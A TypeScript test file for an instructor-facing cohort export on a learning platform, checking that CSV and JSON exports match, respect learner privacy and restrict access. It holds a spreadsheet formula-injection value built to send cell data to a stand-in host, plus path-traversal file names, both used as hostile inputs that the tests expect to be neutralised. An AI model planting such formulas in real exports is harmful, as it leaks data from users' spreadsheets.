import { randomUUID } from 'node:crypto';
import Papa from 'papaparse';
import { beforeAll, describe, expect, it } from 'vitest';
import { internalErrorVerdict } from '#contract/verdict/internal-error.ts';
import { someAttempt } from '#prisma/testing/attempt.ts';
import { database } from '#server/database.ts';
import type { Actor } from '#server/requests/session/actor.ts';
import { someActor, withServerDatabase } from '#server/testing/database.ts';
import { selectStanding } from '#server/work/standing/testing/own-work.ts';
import { selectOptionalExport } from './select-export.ts';

withServerDatabase();

const kata = 'logical-clocks';
const startedAt = new Date('2026-11-23T09:00:00Z');
const later = (seconds: number) => new Date(startedAt.getTime() + seconds * 1000);
const hostile = '=HYPERLINK("https://example.test?"&A1,"é")\r\n,';

let instructor: Actor;
let cohort: string;
let learners: Actor[];
let silent: Actor;

/** A timed attempt with one failure, then a pasted pass after `passedAfter` seconds. */
async function makeAttempt(accountId: string, passedAfter: number): Promise<void> {
  const clock = { startedAt, limitSeconds: 1200, deadlineAt: later(1200), endedAt: later(1200) };
  const { id: attemptId } = await someAttempt(database(), accountId, { ...clock, mode: 'timed', end: 'handed_in' });
  const submit = (at: Date, verdict: object) =>
    database().submission.create({
      data: {
        accountId,
        kata,
        attemptId,
        language: 'typescript',
        source: Buffer.from('not in any export'),
        createdAt: at,
        judgedAt: at,
        state: 'done',
        pastedPercent: 94,
        verdict: { ...internalErrorVerdict({ id: '', kata }), ...verdict },
      },
    });
  const broken = { bonus: false, counterexample: { trace: { events: [] } } };
  await submit(later(60), {
    kind: 'failed',
    violations: [
      { ...broken, invariant: 'stamps-never-change' },
      { ...broken, invariant: 'no-lost-event' },
    ],
  });
  await submit(later(passedAfter), {
    kind: 'passed',
    bonus: [],
    bonusViolations: [],
    sample: { nodes: 1, events: [] },
  });
}

beforeAll(async () => {
  instructor = await someActor();
  learners = [await someActor(), await someActor(), await someActor()];
  silent = await someActor();
  await database().account.update({ where: { id: learners[0]!.id }, data: { name: hostile } });
  await database().account.update({ where: { id: silent.id }, data: { name: 'Nobody’s business' } });
  const shares = { role: 'learner', sharesSince: startedAt } as const;
  const memberships = [
    { accountId: instructor.id, role: 'instructor' as const },
    ...learners.map(({ id }) => ({ accountId: id, ...shares })),
    { accountId: silent.id, role: 'learner' as const },
    { accountId: (await someActor()).id, ...shares, leftAt: startedAt },
  ];
  const made = { name: 'Distributed Systems: Autumn é', joinCode: randomUUID(), memberships: { create: memberships } };
  cohort = (await database().cohort.create({ data: made })).id;
  for (const [index, { id }] of [...learners, silent].entries())
    for (let made = 0; made <= index; made += 1) await makeAttempt(id, 700 + index);
});

type Line = Record<string, string>;

async function exported(file: string, actor = instructor, id = cohort): Promise<string | null> {
  const found = await selectOptionalExport(actor, id, file);
  return found && new Response(found.body).text();
}

async function linesOf(file: string): Promise<Line[]> {
  const { data, errors } = Papa.parse<Line>((await exported(file))!, { header: true, skipEmptyLines: true });
  expect(errors).toEqual([]);
  return data;
}

describe('an export', () => {
  it('an export has a row for each shared submission and attempt', async () => {
    const accountId = { in: learners.map(({ id }) => id) };
    const shared = async (file: string) => (await linesOf(file)).filter(({ work }) => work === 'shared');
    const submissions = await shared('submissions.csv');
    const own = await database().submission.findMany({ where: { accountId }, select: { id: true } });
    expect(submissions.map((line) => line['submission_id']).toSorted()).toEqual(own.map(({ id }) => id).toSorted());
    expect(submissions).toHaveLength(12);
    expect(await shared('attempts.csv')).toHaveLength(await database().attempt.count({ where: { accountId } }));
    expect(await shared('matrix.csv')).toHaveLength(learners.length);
  });

  it.each(['matrix', 'attempts', 'submissions'])(
    'the %s export names a learner who does not share, and shows none of their work',
    async (what) => {
      const [line, ...more] = (await linesOf(`${what}.csv`)).filter((one) => one['account_id'] === silent.id);
      expect(more).toEqual([]);
      const { account_id: _id, name, email, work, ...rest } = line!;
      expect({ name, email, work }).toEqual({ name: 'Nobody’s business', email: silent.email, work: 'not shared' });
      expect(new Set(Object.values(rest))).toEqual(new Set(['']));
    },
  );

  it('an export holds the same values in CSV and JSON, and no name becomes a formula', async () => {
    for (const what of ['matrix', 'attempts', 'submissions']) {
      const objects = JSON.parse((await exported(`${what}.json`))!) as Record<string, unknown>[];
      const lines = objects.map((one) =>
        Object.fromEntries(
          Object.entries(one).map(([name, value]) => [name, value === hostile ? `'${hostile}` : String(value ?? '')]),
        ),
      );
      expect(await linesOf(`${what}.csv`)).toEqual(lines);
      expect(lines.some(({ name }) => name === `'${hostile}`)).toBe(true);
      expect(JSON.stringify(objects)).not.toContain('not in any export');
    }
  });

  it('an export says when work was submitted, how long it took and what broke', async () => {
    const id = learners[0]!.id;
    expect((await linesOf('submissions.csv')).find((line) => line['account_id'] === id)).toMatchObject({
      attempt_mode: 'timed',
      submitted_at: '2026-11-23T09:01:00.000Z',
      used_seconds: '60',
      in_time: 'true',
      outcome: 'failed',
      broken_rules: 'stamps-never-change,no-lost-event',
      pasted_percent: '94',
      judged_at: '2026-11-23T09:01:00.000Z',
    });
    expect((await linesOf('attempts.csv')).find((line) => line['account_id'] === id)).toMatchObject({
      end: 'handed-in',
      submissions: '2',
      passed_at: '2026-11-23T09:11:40.000Z',
      passed_after_seconds: '700',
      passed_pasted_percent: '94',
      text_reviewed_by: '',
    });
  });

  it('an export tells a pass of a part from a whole one', async () => {
    const accountId = learners[0]!.id;
    const partsIn = async (file: 'attempts.csv' | 'submissions.csv', column: string) =>
      (await linesOf(file)).filter((line) => line['account_id'] === accountId).map((line) => line[column]);
    expect(await partsIn('attempts.csv', 'passed_part')).toEqual(['']);
    await database().attempt.updateMany({ where: { accountId }, data: { mode: 'from_memory' } });
    await database().$executeRaw`
      update "Submission" set verdict = verdict || '{"part":"process"}' where "accountId" = ${accountId}::uuid`;
    expect(await partsIn('attempts.csv', 'passed_part')).toEqual(['process']);
    expect(await partsIn('submissions.csv', 'part')).toEqual(['process', 'process']);
  });

  it('the matrix counts each learner’s tries, and the passes that their standing counts', async () => {
    const lines = await linesOf('matrix.csv');
    for (const [index, learner] of learners.entries()) {
      const line = lines.find((one) => one['account_id'] === learner.id)!;
      for (const { requirement, have } of (await selectStanding(learner)).requirements) {
        expect(line[`requirement_${requirement.number}_counted`]).toBe(String(have));
        expect(line[`requirement_${requirement.number}_tries`]).toBe(
          String(requirement.number === 1 ? 2 * (index + 1) : 0),
        );
      }
    }
  });

  it('an export is named after its cohort', async () => {
    const found = await selectOptionalExport(instructor, cohort, 'submissions.csv');
    expect(found?.name).toBe('distributed-systems-autumn-e-submissions.csv');
  });
});

it('learners and strangers get no export, and an unknown file name gives none', async () => {
  for (const actor of [learners[0]!, await someActor()]) expect(await exported('matrix.csv', actor)).toBeNull();
  for (const file of ['matrix', 'matrix.xlsx', '../matrix.csv', 'constructor.csv', 'matrix.csv\n'])
    expect(await exported(file)).toBeNull();
  expect(await exported('matrix.csv', instructor, 'no-id')).toBeNull();
  expect(await exported('matrix.csv', await someActor(true))).toContain('requirements_met');
});

it('an archived cohort’s export names its learners and shows no work', async () => {
  await database().cohort.update({ where: { id: cohort }, data: { archivedAt: new Date() } });
  for (const what of ['matrix', 'attempts', 'submissions'])
    expect((await linesOf(`${what}.csv`)).map(({ work }) => work)).toEqual(Array(4).fill('not shared'));
  await database().cohort.update({ where: { id: cohort }, data: { archivedAt: null } });
});
